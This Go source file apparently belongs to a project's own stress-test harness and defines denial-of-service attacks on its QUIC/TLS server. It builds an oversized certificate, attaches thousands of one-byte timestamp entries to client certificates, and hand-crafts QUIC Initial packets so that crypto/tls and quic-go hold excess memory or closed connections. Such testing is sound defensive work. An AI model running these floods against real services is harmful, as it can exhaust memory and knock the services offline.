//go:build linux

package process

import (
	"bytes"
	"context"
	"crypto/ed25519"
	"crypto/hkdf"
	"crypto/rand"
	"crypto/sha256"
	"crypto/subtle"
	"crypto/tls"
	"crypto/x509"
	"crypto/x509/pkix"
	"encoding/asn1"
	endian "encoding/binary"
	"encoding/hex"
	"math/big"
	"net"
	"slices"
	"sync"
	"sync/atomic"
	"time"

	"github.com/quic-go/quic-go"
	"github.com/quic-go/quic-go/quicvarint"

	"github.com/epaxos/epaxos/internal/identity"
	"github.com/epaxos/epaxos/internal/wire"
)

// These attacks try to make crypto/tls and quic-go keep more of a handshake than its slot stands for. Use -nice=0.

var (
	parsedChains = flood{conns: 48, run: (*attacker).leaveParsedChain}.atFirst()
	closedConns  = flood{conns: 6, run: (*attacker).leaveClosedConn}.atFirst()
)

func init() {
	attacks = append(attacks,
		attack{"parsed-chains", nil, []flood{parsedChains}},
		attack{"closed-conns", nil, []flood{closedConns}},
		attack{"timestamps", nil, []flood{flood{conns: 118, run: (*attacker).holdTimestamps}.atFirst()}},
	)
}

func (a *attacker) holdTimestamps(addr string) {
	time.Sleep(time.Duration(chainDials.Add(1)%118) * 20 * time.Millisecond)
	a.holdConn(addr, withTimestamps(a.profile.TLS))
}

// holdConn connects with config, and keeps the connection open.
func (a *attacker) holdConn(addr string, config *tls.Config) {
	p := a.profile
	p.TLS = config
	c, err := dialRaw(&p, addr, attackerIP)
	if err != nil {
		a.failed.Add(1)
		return
	}
	defer c.close()
	a.connects.Add(1)
	for c.do(wire.ClientRequest{Kind: wire.RequestPing}) == nil {
		time.Sleep(time.Second)
	}
}

// crossingCertificate makes the message with our certificates end just above the meter's 20 KiB.
var crossingCertificate = sync.OnceValue(func() []byte {
	const messageOverhead = 4 + 1 + 3 + 3 + 2
	public, key, _ := ed25519.GenerateKey(rand.Reader)
	for count := 10_000; ; count++ {
		names := asn1.RawValue{Tag: asn1.TagSequence, IsCompound: true, Bytes: bytes.Repeat([]byte{0x86, 0}, count)}
		template := &x509.Certificate{
			SerialNumber:    big.NewInt(1),
			ExtraExtensions: []pkix.Extension{{Id: asn1.ObjectIdentifier{2, 5, 29, 17}, Value: orExit(asn1.Marshal(names))}},
		}
		if cert := orExit(x509.CreateCertificate(rand.Reader, template, template, public, key)); len(cert)+messageOverhead > 20<<10 {
			return cert
		}
	}
})

var chainDials atomic.Int64

// leaveParsedChain shows a certificate that takes 1.3 MiB when it is parsed, in a handshake that the meter would stop.
func (a *attacker) leaveParsedChain(addr string) {
	socket := orExit(listenNear(addr, net.IPv4(127, 0, 0, byte(20+chainDials.Add(1)%16))))
	defer socket.Close()
	config := withChain(a.profile.TLS, func([][]byte) [][]byte { return [][]byte{crossingCertificate()} })
	conn, err := quic.Dial(context.Background(), socket, orExit(net.ResolveUDPAddr("udp", addr)), config, nil)
	if err != nil {
		a.failed.Add(1)
		time.Sleep(200 * time.Millisecond)
		return
	}
	a.connects.Add(1)
	time.Sleep(11200 * time.Millisecond)
	conn.CloseWithError(0, "")
}

// withTimestamps adds timestamps of one byte to our certificate. crypto/tls keeps a slice for each.
func withTimestamps(config *tls.Config) *tls.Config {
	changed := config.Clone()
	changed.GetClientCertificate = func(info *tls.CertificateRequestInfo) (*tls.Certificate, error) {
		pair := *orExit(config.GetClientCertificate(info))
		pair.SignedCertificateTimestamps = slices.Repeat([][]byte{{1}}, 6200)
		return &pair, nil
	}
	return changed
}

func prefixed16(parts ...[]byte) []byte {
	body := slices.Concat(parts...)
	return append(endian.BigEndian.AppendUint16(nil, uint16(len(body))), body...)
}

// slowAckHello is a ClientHello with the largest max_ack_delay. Without a key share, it causes a HelloRetryRequest.
func slowAckHello(sourceID []byte, withShare bool) []byte {
	ext := func(kind byte, body ...[]byte) []byte { return append([]byte{0, kind}, prefixed16(body...)...) }
	var share []byte
	if withShare {
		share = append([]byte{0, 29}, prefixed16(bytes.Repeat([]byte{9}, 32))...)
	}
	body := slices.Concat([]byte{3, 3}, make([]byte, 32), []byte{0, 0, 2, 0x13, 1, 1, 0}, prefixed16(
		ext(43, []byte{2, 3, 4}), ext(10, prefixed16([]byte{0, 29})), ext(13, prefixed16([]byte{4, 3, 8, 7, 8, 4})),
		ext(16, prefixed16([]byte{byte(len(identity.ClientProtocol))}, []byte(identity.ClientProtocol))),
		ext(57, []byte{0x0f, byte(len(sourceID))}, sourceID, []byte{0x0b, 2, 0x7f, 0xff, 0x0e, 1, 8}),
		ext(51, prefixed16(share)),
	))
	return append([]byte{1, 0}, prefixed16(body)...)
}

func initialKeys(id []byte, label string) packetKeys {
	salt := orExit(hex.DecodeString("38762cf7f55934b34d179ae6a4c80cadccbb7f0a"))
	k := packetKeys{secret: orExit(hkdf.Extract(sha256.New, id, salt))}
	return newPacketKeys(k.expand(label, 32))
}

func sealInitial(k *packetKeys, to, from, token []byte, number uint32, frames []byte) []byte {
	frames = append(make([]byte, 1200-len(frames)), frames...)
	header := slices.Concat([]byte{0xc3, 0, 0, 0, 1, byte(len(to))}, to, []byte{byte(len(from))}, from)
	header = append(quicvarint.Append(header, uint64(len(token))), token...)
	header = quicvarint.Append(header, uint64(4+len(frames)+16))
	at := len(header)
	header = endian.BigEndian.AppendUint32(header, number)
	packet := k.aead.Seal(bytes.Clone(header), k.nonce(uint64(number)), frames, header)
	var mask [16]byte
	k.header.Encrypt(mask[:], packet[at+4:])
	packet[0] ^= mask[0] & 0x0f
	subtle.XORBytes(packet[at:], packet[at:], mask[1:5])
	return packet
}

func numberOfInitial(k *packetKeys, p []byte) (number uint64) {
	at := 6 + int(p[5])
	at += 1 + int(p[at]) + 1
	_, n, _ := quicvarint.Parse(p[at:])
	at += n
	var mask [16]byte
	k.header.Encrypt(mask[:], p[at+4:])
	for i := range int((p[0]^mask[0])&3) + 1 {
		number = number<<8 | uint64(p[at+i]^mask[1+i])
	}
	return number
}

func cryptoFrameAt(offset int, data []byte) []byte {
	return append(quicvarint.Append(quicvarint.Append([]byte{6}, uint64(offset)), uint64(len(data))), data...)
}

var closedConnCount atomic.Int64

// leaveClosedConn makes quic-go keep a closed connection for 49 s. One packet gives it a round trip and our
// max_ack_delay, and ends with an invalid frame. So quic-go does not report this packet to the meter.
func (a *attacker) leaveClosedConn(addr string) {
	socket := orExit(listenNear(addr, net.IPv4(127, 0, 0, byte(8+closedConnCount.Add(1)%2))))
	defer socket.Close()
	remote, to, from, buf := orExit(net.ResolveUDPAddr("udp", addr)), make([]byte, 8), make([]byte, 8), make([]byte, 1500)
	rand.Read(to)
	rand.Read(from)
	exchange := func(packet []byte) []byte {
		socket.WriteTo(packet, remote)
		socket.SetReadDeadline(time.Now().Add(time.Second))
		n, _, _ := socket.ReadFrom(buf)
		return buf[:n]
	}
	var token []byte
	first, keys := slowAckHello(from, false), initialKeys(to, "client in")
	reply := exchange(sealInitial(&keys, to, from, nil, 0, cryptoFrameAt(0, first)))
	if len(reply) > 40 && reply[0]&0xf0 == 0xf0 { // a Retry
		to, token = slices.Clone(reply[15:][:reply[14]]), slices.Clone(reply[15+int(reply[14]):len(reply)-16])
		keys = initialKeys(to, "client in")
		reply = exchange(sealInitial(&keys, to, from, token, 1, cryptoFrameAt(0, first)))
	}
	if len(reply) < 100 || reply[0]&0xf0 != 0xc0 {
		a.failed.Add(1)
		time.Sleep(20 * time.Millisecond)
		return
	}
	theirs := initialKeys(to, "server in")
	ack := append(quicvarint.Append([]byte{2}, numberOfInitial(&theirs, reply)), 0, 0, 0)
	frames := slices.Concat(ack, cryptoFrameAt(len(first), slowAckHello(from, true)), []byte{0x3f})
	if len(exchange(sealInitial(&keys, to, from, token, 2, frames))) == 0 {
		a.failed.Add(1)
		return
	}
	a.connects.Add(1)
}
